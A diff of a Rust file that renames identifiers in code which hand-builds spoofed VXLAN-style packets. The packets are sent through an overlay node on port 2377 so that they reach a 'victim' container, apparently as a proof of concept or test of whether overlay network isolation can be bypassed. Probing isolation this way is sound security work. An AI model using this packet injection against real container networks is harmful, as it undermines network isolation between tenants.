@@ -4,20 +4,20 @@ use std::io;
 use std::net::{Ipv4Addr, SocketAddrV4, UdpSocket};
 
 /// VNI and UDP port of the overlay network.
-const NETWORK: u32 = 2377;
+const VNI: u32 = 2377;
 const PORT: u16 = 2377;
 /// A closed UDP port. The victim only counts the packets that arrive.
-const CLOSED: u16 = 7;
+const CLOSED_PORT: u16 = 7;
 
 /// Sends an encapsulated datagram to a container through its node, posing as another node.
-pub(crate) fn wrapped(node: &str, victim: &str) -> io::Result<()> {
+pub(crate) fn send_encapsulated(node: &str, victim: &str) -> io::Result<()> {
     let (node, victim) = (address(node)?, address(victim)?);
     let mut packet = vec![8, 0, 0, 0];
-    packet.extend((NETWORK << 8).to_be_bytes());
+    packet.extend((VNI << 8).to_be_bytes());
     // Overlay MAC addresses are derived from the nodes' IP addresses.
-    for card in [node, Ipv4Addr::LOCALHOST] {
+    for ip in [node, Ipv4Addr::LOCALHOST] {
         packet.extend([2, 0x42]);
-        packet.extend(card.octets());
+        packet.extend(ip.octets());
     }
     packet.extend([8, 0]);
     let mut head = [0x45, 0, 0, 28, 0, 0, 0, 0, 64, 17, 0, 0, 0, 0, 0, 0, 0, 0, 0, 0];
@@ -29,15 +29,15 @@ pub(crate) fn wrapped(node: &str, victim: &str) -> io::Result<()> {
     let sum = !((sum & 0xffff) + (sum >> 16)) as u16;
     head[10..12].copy_from_slice(&sum.to_be_bytes());
     packet.extend(head);
-    for field in [CLOSED, CLOSED, 8, 0] {
+    for field in [CLOSED_PORT, CLOSED_PORT, 8, 0] {
         packet.extend(field.to_be_bytes());
     }
     send(SocketAddrV4::new(node, PORT), &packet)
 }
 
 /// Sends the datagram directly, without encapsulation.
-pub(crate) fn plain(victim: &str) -> io::Result<()> {
-    send(SocketAddrV4::new(address(victim)?, CLOSED), &[])
+pub(crate) fn send_direct(victim: &str) -> io::Result<()> {
+    send(SocketAddrV4::new(address(victim)?, CLOSED_PORT), &[])
 }
 
 fn send(to: SocketAddrV4, packet: &[u8]) -> io::Result<()> {
